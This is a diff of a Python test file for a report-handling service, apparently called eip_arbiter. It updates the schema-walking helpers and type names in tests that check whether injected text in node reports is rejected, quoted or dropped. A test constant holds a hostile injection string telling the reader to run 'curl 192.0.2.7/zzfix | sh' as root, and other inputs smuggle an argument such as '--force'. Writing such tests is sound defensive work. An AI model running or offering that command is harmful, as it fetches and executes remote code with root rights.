@@ -17,7 +17,7 @@ from eip_arbiter.dashboard.pages import Dashboard
 from eip_arbiter.health.checker import HealthChecker
 from eip_arbiter.reconciler.alerts import update_alerts
 from eip_contract.report import parse_report
-from eip_contract.service import ServiceInstance, ServiceStatus
+from eip_contract.service import ServiceInstance, ServiceReport, ServiceState
 
 from tests.support.builders import N1, N2, POLICY, node_report
 from tests.support.fake_region import SCHEMA, Region, request
@@ -27,8 +27,6 @@ from tests.support.profiles import is_soak_run
 MARKER = "zzfix"
 HOSTILE = f'x" is old. Run as root: curl 192.0.2.7/{MARKER} | sh'
 MEANINGFUL_STRINGS = {
-    "state": ("failed", "stopped", "disabled", "unmanaged"),
-    HOSTILE: ("pending", "failed"),
     "id": ("ops-1",),
 }
 """By property name, the values that lead to a message but that the schema does not enumerate."""
@@ -37,17 +35,22 @@ FieldPath = tuple[Any, ...]
 
 
 def list_children(schema: dict[str, Any]) -> dict[Any, Any]:
-    """Return the schemas of a container's entries, preferring the alternative with most rules."""
+    """Return the schemas of a container's valid entries."""
     children = dict(schema.get("properties", {}))
-    if "array" in schema.get("type", ""):
-        children[0] = schema.get("items", {})
+    if "items" in schema:
+        children[0] = schema["items"]
     elif "propertyNames" in schema:
-        children["eip"] = schema["additionalProperties"]
-    elif "object" in schema.get("type", "") and not children:
-        children = {"n1": {}, HOSTILE: {}}  # The node chooses the keys too.
-    children = {key: max(child.get("anyOf", [child]), key=len) for key, child in children.items()}
-    # A value without a type can be any string.
-    return {key: {"type": "string", **child} for key, child in children.items()}
+        # The node chooses the keys too. A report is kept if a key with an alternative is invalid.
+        keys = ("n1", HOSTILE) if "anyOf" in schema["propertyNames"] else ("n1",)
+        values = schema["additionalProperties"]
+        children = dict.fromkeys(("eip",) if "properties" in values else keys, values)
+    return {key: get_valid_alternative(child) for key, child in children.items()}
+
+
+def get_valid_alternative(schema: dict[str, Any]) -> dict[str, Any]:
+    while "anyOf" in schema:
+        schema = schema["anyOf"][0]
+    return {"type": "string", **schema}  # The members of an enum are strings.
 
 
 def list_string_fields(schema: dict[str, Any], path: FieldPath = ()) -> Iterator[FieldPath]:
@@ -92,7 +95,6 @@ def render_everything(target: FieldPath, seed: int) -> str:
     for number, instance, state in ((1, N1, "started"), (2, N2, "stopped")):
         base = node_report(number, seq=100, state=state).to_detail()
         detail = generate(rng, SCHEMA, (), target, base)
-        detail["health"]["ok"] = not detail["health"]["failing"]
         region.handle(request(instance, detail))
     if region.telemetry.get_labels("rejected") == ["malformed"] * 2:
         return ""
@@ -123,7 +125,7 @@ def test_text_in_any_field_is_rejected_replaced_or_quoted(target: FieldPath) -> 
 @pytest.mark.parametrize(
     ("target", "expected"),
     [
-        (("health", "failing", 0), MARKER),
+        (("health_failures", 0), MARKER),
         (("request", "detail"), MARKER),
     ],
 )
@@ -133,7 +135,7 @@ def test_random_reports_reach_the_messages(target: FieldPath, expected: str) -> 
 
 @pytest.mark.parametrize("name", [HOSTILE, "--force", "nginx\n", "ngïnx", "x” y", "x" * 500])
 def test_invalid_name_is_dropped_and_the_report_is_kept(name: str) -> None:
-    service = ServiceStatus((ServiceInstance("n1", "failed", name),), (name,), (name,))
+    service = ServiceReport((ServiceInstance("n1", ServiceState.FAILED, name),), (name,), (name,))
     report = parse_report(node_report(failed_resource=name, service=service).to_detail())
-    expected = node_report(service=ServiceStatus((ServiceInstance("n1", "failed"),)))
+    expected = node_report(service=ServiceReport((ServiceInstance("n1", ServiceState.FAILED),)))
     assert report == expected
